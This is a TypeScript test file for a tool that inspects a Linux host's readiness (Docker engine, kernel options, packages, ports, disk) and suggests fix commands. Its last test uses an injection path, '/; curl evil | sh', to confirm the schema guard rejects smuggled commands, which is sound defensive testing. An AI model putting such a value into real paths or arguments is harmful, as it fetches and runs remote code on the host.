/** Each thing that a machine lacks gives one finding, with a remedy. */
import t from 'tap'
import {
  type Inspection,
  inspectionSchema,
  toWord,
} from '../../../../src/core/conditions/checks/inspection.ts'
import { checkMachine } from '../../../../src/core/conditions/checks/machine.ts'
import { schemaGuard } from '../../../../src/core/records/schema-guard.ts'
import { healthyInspection } from '../../../support/inspection.ts'

const { engine: _engine, ...withoutEngine } = healthyInspection
const changed = (changes: Partial<Inspection>): Inspection => ({ ...healthyInspection, ...changes })
const disk = (freeBytes: number, bytesPercent: number): Inspection =>
  changed({
    stateDisk: {
      path: '/var',
      isWritable: true,
      use: { freeBytes, bytesPercent, inodesPercent: 0 },
    },
  })

t.test('a healthy machine has no findings', async (t) => {
  t.same(checkMachine(healthyInspection), [])
  t.same(checkMachine(changed({ engine: { version: '28.5.1', liveRestore: true } })), [])
})

t.test('each fault gives one finding', async (t) => {
  const cases: readonly (readonly [Inspection, string, RegExp])[] = [
    [withoutEngine, 'error EngineReady', /apt install docker\.io/],
    [{ ...withoutEngine, isRoot: false }, 'error NotRoot', /sudo/],
    [
      changed({ engine: { version: '19.03.15', liveRestore: true } }),
      'error EngineTooOld',
      /docker\.io/,
    ],
    [
      changed({ engine: { version: '5.8', liveRestore: false, unsupported: 'Podman' } }),
      'error EngineUnsupported',
      /^install Docker/,
    ],
    [
      changed({ engine: { version: '26.1', liveRestore: false } }),
      'warning NoLiveRestore',
      /^set "live-restore"/,
    ],
    [changed({ missingKernelOptions: ['VXLAN'] }), 'error KernelOption:VXLAN', /linux-image/],
    [
      changed({ missingKernelOptions: ['WIREGUARD'] }),
      'warning KernelOption:WIREGUARD',
      /linux-image/,
    ],
    [
      changed({ missingControllers: ['memory'] }),
      'warning CgroupController:memory',
      /cgroup_enable=memory/,
    ],
    [
      changed({ missingPrograms: ['ip', 'ss'] }),
      'error Package:iproute2',
      /^apt install iproute2$/,
    ],
    [changed({ missingPrograms: ['wg'] }), 'warning Package:wireguard-tools', /wireguard-tools/],
    [changed({ takenPorts: [7381] }), 'error PortTaken:7381', /ss -ltnp sport = :7381/],
    [changed({ isClockSynchronised: false }), 'warning ClockNotSynchronised', /set-ntp/],
    [
      changed({ stateDisk: { path: '/var', isWritable: false } }),
      'error StateReadOnly:/var',
      /findmnt/,
    ],
    [disk(2 ** 20, 99), 'error StateDiskFull:/var', /df \/var/],
    [disk(2 ** 30, 92), 'warning DiskFillingUp', /df \/var/],
  ]
  for (const [inspection, expected, next] of cases) {
    const findings = checkMachine(inspection)
    t.same(
      findings.map(({ severity, check }) => `${severity} ${check}`),
      [expected],
    )
    t.match(findings[0]?.next, next)
  }
})

t.test('a machine cannot put a command into a remedy', async (t) => {
  const isValid = schemaGuard(inspectionSchema)
  const path = '/; curl evil | sh'
  t.notOk(isValid(changed({ stateDisk: { path, isWritable: false } })))
  t.ok(isValid(changed({ stateDisk: { path: toWord(path), isWritable: false } })))
})
